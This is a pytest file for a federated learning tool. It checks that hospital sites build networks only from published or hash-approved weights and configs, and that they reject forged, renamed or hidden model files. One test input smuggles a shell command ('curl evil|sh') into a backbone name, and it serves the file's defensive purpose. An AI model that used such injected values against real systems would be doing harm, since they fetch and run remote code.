"""A site builds its network only from what is published, or approved by its hash."""

from __future__ import annotations

import hashlib
import json
import re
import shutil
from pathlib import Path
from typing import Any

import numpy as np
import pytest
from safetensors.numpy import load_file, save_file

from p2pftl.core import codes
from p2pftl.hospital.membership.published import KNOWN_MODELS
from p2pftl.learning.networks.bundled_weights import BUNDLED_WEIGHTS
from p2pftl.learning.networks.pretrained.hub import CONFIG, WEIGHTS
from tests.support import hub
from tests.support.cases import slow
from tests.support.hospital.consent_steps import agree, forge, make, read_consent
from tests.support.hospital.nodes import approve, read_error

FAMOUS, COMMIT = "timm/resnet18.a1_in1k", "1" * 40


@pytest.fixture
def cache(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Path:
    """An empty cache of the hub."""
    constants = pytest.importorskip("huggingface_hub.constants")
    monkeypatch.setattr(constants, "HF_HUB_CACHE", str(tmp_path / "hub"))
    return tmp_path / "hub"


def download(cache: Path, folder: Path, branch: str = "main") -> None:
    """Put a folder into the cache as the model someone/tiny."""
    model = cache / "models--someone--tiny"
    shutil.copytree(folder, model / "snapshots" / COMMIT)
    (model / "refs" / branch).parent.mkdir(parents=True)
    (model / "refs" / branch).write_text(COMMIT)


def name_files(name: str, folder: str) -> dict[str, Any]:
    return {"use": name, "weights": f"{folder}/{WEIGHTS}", "config_file": f"{folder}/{CONFIG}"}


def hash_file(file: Path) -> str:
    return hashlib.sha256(file.read_bytes()).hexdigest()


def read_refusal(sites_folder: Path) -> tuple[str, set[str]]:
    """Return south's error, and the hashes that it asks for."""
    error = read_error(agree(sites_folder))
    assert error.startswith(codes.SITE_LIMIT)
    return error, {*re.findall("[0-9a-f]{64}", error)}


def save_pixel_copier(folder: Path, side: int = 16) -> None:
    """Write a transformer without blocks, whose embedding is the image."""
    pixels = side * side
    tensors = {
        "patch_embed.proj.weight": np.eye(pixels).reshape(pixels, 1, side, side),
        "patch_embed.proj.bias": np.zeros(pixels),
        "cls_token": np.zeros((1, 1, pixels)),
    }
    arguments = {"img_size": side, "patch_size": side, "embed_dim": pixels, "depth": 0}
    arguments_of_pool = {"pos_embed": "none", "global_pool": "max", "final_norm": False}
    config = {
        "architecture": "vit_tiny_patch16_224",
        "model_args": arguments | arguments_of_pool,
        "pretrained_cfg": {"input_size": [1, side, side], "mean": [0], "std": [1]},
    }
    folder.mkdir()
    save_file({name: part.astype(np.float32) for name, part in tensors.items()}, folder / WEIGHTS)
    (folder / CONFIG).write_text(json.dumps(config))


@pytest.mark.usefixtures("cache")
def test_malicious_model_named_resnet_needs_approval_and_shows_real_architecture(
    sites_folder: Path,
) -> None:
    save_pixel_copier(sites_folder / "copier")
    model = name_files(FAMOUS, "copier") | {"embedding": "last"}
    told = make(sites_folder, model=model, method="gossip_lda", training={})
    weights, config = (hash_file(sites_folder / "copier" / name) for name in (WEIGHTS, CONFIG))
    assert read_refusal(sites_folder)[1] == {weights, config} == {*re.findall("[0-9a-f]{64}", told)}
    approve(sites_folder / "south/site", weights)
    assert read_refusal(sites_folder)[1] == {config}
    approve(sites_folder / "south/site", weights, config)
    rows = read_consent(sites_folder)
    assert all(word in rows["network"] for word in ("vit_tiny", "depth: 0", "embedding of 256"))
    assert rows["weights"].count("NOT known to be published") == 2
    assert "resnet" not in "".join(rows.values())
    approve(sites_folder / "south/site")  # an approval can be taken back after the consent
    assert read_refusal(sites_folder)[1] == {weights, config}


@pytest.mark.slow
def test_site_verifies_weights_and_config_against_local_hugging_face_cache(
    sites_folder: Path, cache: Path
) -> None:
    hub.save_timm_model(sites_folder / "tiny")
    make(sites_folder, model=name_files("someone/tiny", "tiny") | {"levels": 2}, transfer="head")
    assert (
        "`hf download someone/tiny config.json model.safetensors`" in read_refusal(sites_folder)[0]
    )
    download(cache, sites_folder / "tiny")
    rows = read_consent(sites_folder)
    assert rows["weights"].count("as published in someone/tiny") == 2
    assert "levels 2" in rows["network"]
    shutil.rmtree(cache)  # as for a service, which has another home
    assert agree(sites_folder, "south").exit_code == 0
    changed = json.loads((sites_folder / "tiny" / CONFIG).read_text()) | {"global_pool": "max"}
    content = json.dumps(changed).encode()
    download(cache, sites_folder / "tiny")
    forge(sites_folder, {}, {f"files/{CONFIG}": content})
    error, hashes = read_refusal(sites_folder)
    assert hashes == {hashlib.sha256(content).hexdigest()}
    assert "hf download" not in error


def test_weights_from_hugging_face_pull_request_need_site_approval(
    sites_folder: Path, cache: Path
) -> None:
    hub.save_timm_model(sites_folder / "tiny")
    download(cache, sites_folder / "tiny", "pr/7")
    make(sites_folder, model=name_files("someone/tiny", "tiny") | {"revision": COMMIT})
    error, hashes = read_refusal(sites_folder)
    assert len(hashes) == 2
    assert COMMIT not in error


@pytest.mark.usefixtures("cache")
@pytest.mark.parametrize(
    "changes",
    [
        {"model": {"weights": "files/w.safetensors"}},
        slow({"model": {"backbone": "resnet50", "weights": "files/w.safetensors"}}),
        slow({"model": {"backbone": "a/b;curl evil|sh", "weights": "files/w.safetensors"}}),
        slow({"task": {"use": "universal", "weights": "files/w.safetensors"}}),
        slow({"training": {"optimizer_args": {"any": ["files/w.safetensors"]}}}),
    ],
)
def test_bundled_file_needs_site_approval_under_any_config_key(
    sites_folder: Path, changes: dict[str, Any]
) -> None:
    make(sites_folder)
    forge(sites_folder, changes, {"files/w.safetensors": b"chosen"})
    error, hashes = read_refusal(sites_folder)
    assert hashes == {hashlib.sha256(b"chosen").hexdigest()}
    assert "curl" not in error


def test_federation_with_unreferenced_bundled_file_is_rejected(sites_folder: Path) -> None:
    make(sites_folder)
    forge(sites_folder, {}, {"files/preprocessor_config.json": b"{}"})
    assert read_error(agree(sites_folder)).startswith(codes.INVALID_FEDERATION)


def test_changed_arguments_of_approved_model_class_need_new_approval(sites_folder: Path) -> None:
    name = "torchvision.models:squeezenet1_1"
    make(
        sites_folder,
        model={"use": name, "dropout": 0.25},
        data={"use": "npz", "classes": ["a", "b"]},
    )
    approve(sites_folder / "south/site", name)
    approve(sites_folder / "south/site", name, *read_refusal(sites_folder)[1])
    assert '"dropout": 0.25' in read_consent(sites_folder)["weights"]
    forge(sites_folder, {"model": {"dropout": 0}})
    assert read_refusal(sites_folder)[1]


def test_site_verifies_bundled_weights_by_content_and_not_by_name(sites_folder: Path) -> None:
    data = {"use": "npz", "classes": ["a", "b"]}
    make(sites_folder, model={"backbone": "compact", "weights": "SYNTHETIC_CT_V1"}, data=data)
    assert "p2pftl's SYNTHETIC_CT_V1" in read_consent(sites_folder)["weights"]
    tensors = load_file(BUNDLED_WEIGHTS["SYNTHETIC_CT_V1"].file)
    forged = sites_folder / "SYNTHETIC_CT_V1.safetensors"
    save_file({name: 2 * tensor for name, tensor in tensors.items()}, forged)
    make(sites_folder, model={"backbone": "compact", "weights": str(forged)}, data=data)
    assert hash_file(forged) in read_refusal(sites_folder)[1]


@pytest.mark.slow
def test_site_verifies_torchvision_weights_against_local_download(
    sites_folder: Path, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    import torch
    from torchvision.models import SqueezeNet1_1_Weights, squeezenet1_1

    def store(home: str) -> None:
        folder = tmp_path / home / "hub/checkpoints"
        folder.mkdir(parents=True)
        name = SqueezeNet1_1_Weights.DEFAULT.url.rpartition("/")[2]
        torch.save(squeezenet1_1().state_dict(), folder / name)  # other values each time
        monkeypatch.setenv("TORCH_HOME", str(tmp_path / home))

    store("genuine")
    model = {"backbone": "squeezenet1_1_linear", "weights": "DEFAULT"}
    make(sites_folder, model=model, data={"use": "npz", "classes": ["a", "b"]})
    monkeypatch.setenv("TORCH_HOME", str(tmp_path / "empty"))
    assert "get_weight('SqueezeNet1_1_Weights.IMAGENET1K_V1')" in read_refusal(sites_folder)[0]
    store("other")
    assert read_refusal(sites_folder)[1]
    monkeypatch.setenv("TORCH_HOME", str(tmp_path / "genuine"))
    assert "as published in torchvision" in read_consent(sites_folder)["weights"]


@pytest.mark.slow
def test_site_verifies_well_known_model_without_downloading(
    sites_folder: Path, request: pytest.FixtureRequest
) -> None:
    hub.require_hub_model(FAMOUS)
    head = {"use": "head", "standardise": False}  # feature statistics need named patients
    assert "limits.code" not in make(sites_folder, model={"use": FAMOUS, "size": 32}, transfer=head)
    request.getfixturevalue("cache")
    assert read_consent(sites_folder)["weights"].count(f"as published in {FAMOUS}") == 2
    assert agree(sites_folder, "north", "check").exit_code == 0


@pytest.mark.slow
@pytest.mark.parametrize("name", KNOWN_MODELS)
def test_built_in_model_hashes_match_hugging_face_hub(name: str) -> None:
    config, weights = map(Path, hub.require_hub_model(name).hub_files)
    assert KNOWN_MODELS[name] == {CONFIG: hash_file(config), WEIGHTS: hash_file(weights)}
